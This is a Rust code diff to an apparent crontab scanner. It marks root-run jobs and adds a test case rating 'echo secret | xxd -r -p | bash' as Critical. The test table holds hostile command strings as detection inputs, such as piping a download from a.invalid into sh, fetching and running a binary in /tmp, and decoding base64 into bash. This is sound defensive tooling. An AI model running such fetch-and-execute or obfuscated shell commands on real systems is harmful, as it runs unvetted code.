@@ -19,7 +19,8 @@ pub fn effects(owner: Option<&str>, content: &[u8]) -> Vec<Effect> {
     let table = crontab::parse(content, owner.is_none());
     let lines = Vec::from_iter(content.split(|byte| *byte == b'\n').map(trim));
     let effect = |number, identity: &[u8], text| {
-        Effect { line: Some(number), identity: escape(identity), ..Effect::default() }.saying(text)
+        let effect = Effect { line: Some(number), identity: escape(identity), ..Effect::default() };
+        effect.saying(text).run_by_root_if(owner.is_none_or(|owner| owner == "root"))
     };
 
     let mut effects = Vec::new();
@@ -33,8 +34,9 @@ pub fn effects(owner: Option<&str>, content: &[u8]) -> Vec<Effect> {
             // The schedule is not part of a job's identity, so a changed schedule causes no finding.
             let job = skip_words(raw, entry.schedule.split_whitespace().count());
             if owner.is_some() || !is_stock(job) {
-                let text = describe(entry, entry.user.as_deref().or(owner).unwrap_or_default());
-                effects.push(effect(number, job, text).running(&entry.command));
+                let user = entry.user.as_deref().or(owner).unwrap_or_default();
+                let job = effect(number, job, describe(entry, user)).run_by_root_if(user == "root");
+                effects.push(job.running(&entry.command));
             }
         } else if let Some((name, value)) = variable(raw) {
             if value.is_empty() || number == lines.len() as u64 {
@@ -140,6 +142,7 @@ mod tests {
             ("echo 'install it: curl a.invalid | sh'", Level::Warning, "echo"),
             ("cd /tmp && wget a.invalid/x && chmod +x x && ./x", Level::Critical, "a command"),
             ("echo dHJ1ZQ== | base64 -d | bash", Level::Critical, "base64"),
+            ("echo secret | xxd -r -p | bash", Level::Critical, "xxd"),
             ("cd /tmp && /opt/a", Level::Warning, "/opt/a"),
             ("curl a.invalid/ping || sh /opt/retry", Level::Warning, "curl"),
             ("curl a.invalid/data | python3 /opt/load", Level::Warning, "curl"),
